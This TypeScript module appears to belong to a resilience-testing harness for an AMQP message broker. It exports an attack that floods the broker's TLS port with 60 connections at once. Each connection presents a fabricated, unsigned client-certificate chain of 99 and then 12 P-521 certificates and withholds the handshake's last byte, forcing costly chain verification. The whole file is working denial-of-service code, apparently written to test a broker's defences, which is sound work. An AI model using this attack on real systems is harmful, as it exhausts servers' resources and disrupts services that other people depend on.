// Client certificates that no authority has signed, in chains that are costly to check.

import { createSecureContext } from 'node:tls'
import { lastFlight } from '../support/held-handshake.ts'
import { makeChain } from '../support/made-up-chains.ts'
import { burst } from './sockets.ts'
import type { Attack } from './target.ts'

/** OpenSSL checks a chain of up to 100, and the broker lets one of 12 through. */
const lengths = [99, 12] as const

export const costlyChains: Attack = async (target) => {
  const count = 60
  const { key, certificates } = makeChain('EC ec_paramgen_curve:P-521', lengths[0])
  for (const length of lengths) {
    const secureContext = createSecureContext({ key, cert: certificates.slice(0, length).join('') })
    // Without its last bytes the handshake does not end, so Node.js tells the broker nothing.
    await burst(target, count, 'amqp/ssl', async (socket) =>
      (await lastFlight(socket, 'TLSv1.3', { secureContext })).subarray(0, -1),
    )
  }
  return `${count} made-up chains of client certificates at one moment, with ${lengths.join(' and then with ')} signatures each`
}
